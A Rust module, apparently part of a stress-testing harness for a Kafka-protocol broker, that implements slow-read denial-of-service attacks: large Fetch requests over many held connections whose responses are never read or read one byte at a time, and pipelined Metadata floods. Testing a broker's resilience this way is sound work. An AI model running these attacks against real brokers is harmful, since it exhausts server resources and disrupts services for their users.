//! Attacks that request large responses and read them slowly or not at all.

use std::io::{Read as _, Write as _};
use std::net::TcpStream;
use std::time::Duration;

use wire::kafka::Uuid;
use wire::kafka::fetch::{FetchPartition, FetchRequest, FetchTopic};
use wire::kafka::metadata::MetadataRequest;

use super::attacker::Attacker;
use super::batches;

const VERSION: i16 = 12;
const CONNECTIONS_PER_THREAD: usize = 50;

/// Builds a `Fetch` request for the whole topic, whose response is tens of megabytes.
fn fetch_all(attacker: &Attacker) -> Vec<u8> {
    let partition = |partition| FetchPartition {
        partition,
        current_leader_epoch: -1,
        fetch_offset: 0,
        log_start_offset: -1,
        partition_max_bytes: 50 << 20,
        ..Default::default()
    };
    let topic = FetchTopic {
        topic: attacker.topic(),
        topic_id: Uuid::ZERO,
        partitions: (0..4).map(partition).collect(),
    };
    let body = FetchRequest {
        max_wait_ms: 100,
        min_bytes: 1,
        max_bytes: 50 << 20,
        topics: vec![topic],
        ..Default::default()
    };
    Attacker::request(VERSION, &body)
}

/// Opens connections and sends a large fetch on each.
fn start_large_fetches(attacker: &mut Attacker) -> Vec<TcpStream> {
    let request = fetch_all(attacker);
    let mut held = Vec::new();
    for _ in 0..CONNECTIONS_PER_THREAD {
        let mut stream = attacker.connect();
        stream.write_all(&request).unwrap();
        held.push(stream);
    }
    attacker.stats.held += held.len() as u64;
    held
}

/// Sends large fetches and never reads the responses, while producing new records.
pub fn never_read(attacker: &mut Attacker) {
    let _held = start_large_fetches(attacker);
    while attacker.is_running() {
        let batch = batches::random_batch(50_000, &mut attacker.rng);
        let produce = Attacker::request(9, &batches::produce_request(&attacker.topic(), 0, batch));
        attacker.send_raw(&produce, super::attacker::Reply::Required);
        std::thread::sleep(Duration::from_millis(50));
    }
}

/// Pipelines `Metadata` requests and never reads a response.
pub fn never_read_pipelined(attacker: &mut Attacker) {
    let all = Attacker::request(9, &MetadataRequest { topics: None, ..Default::default() });
    let requests = all.repeat(200);
    let mut held = Vec::new();
    for _ in 0..CONNECTIONS_PER_THREAD {
        let mut stream = attacker.connect();
        stream.set_write_timeout(Some(Duration::from_millis(1))).unwrap();
        // The broker stops reading requests when its responses are not read.
        let _ = stream.write_all(&requests);
        held.push(stream);
    }
    attacker.stats.held += held.len() as u64;
    while attacker.is_running() {
        for stream in &mut held {
            let _ = stream.write_all(&requests);
        }
    }
}

/// Sends large fetches and reads the responses one byte at a time.
pub fn byte_at_a_time(attacker: &mut Attacker) {
    let mut held = start_large_fetches(attacker);
    while attacker.is_running() {
        for stream in &mut held {
            stream.read_exact(&mut [0]).expect("a slow reader should still receive its response");
        }
        std::thread::sleep(Duration::from_millis(1));
    }
}
